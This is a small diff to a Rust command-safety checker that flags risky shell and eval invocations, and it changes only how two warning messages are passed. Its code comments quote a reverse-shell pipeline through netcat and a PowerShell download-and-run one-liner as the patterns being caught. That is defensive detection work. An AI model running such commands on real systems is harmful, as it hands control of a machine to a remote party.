@@ -17,7 +17,7 @@ pub(super) fn shell(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
         _ => {
             // `cat PIPE | sh -i | nc HOST PORT`: somebody else writes what it runs.
             if args.has("i") && call.input.text.is_none() && !call.input.is_absent() {
-                found.danger(BLOCKED, || "lets whoever writes into a pipe run programs here".to_owned());
+                found.danger(BLOCKED, "lets whoever writes into a pipe run programs here");
             }
             call.obeys_input("sh", found)
         }
@@ -51,7 +51,7 @@ pub(super) fn evaluate(call: &Invocation<'_>, found: &mut Footprint) -> Flow {
         // `iex (New-Object Net.WebClient).DownloadString(…)`: what it runs stands in brackets.
         [] if call.name != "eval" && call.input.is_absent() => {
             found.does(Effects::RUNS_CODE | Effects::UNREAD);
-            found.danger(ASKED, || "runs code that the command does not show".to_owned());
+            found.danger(ASKED, "runs code that the command does not show");
             Flow::default()
         }
         [] => call.obeys_input("sh", found),
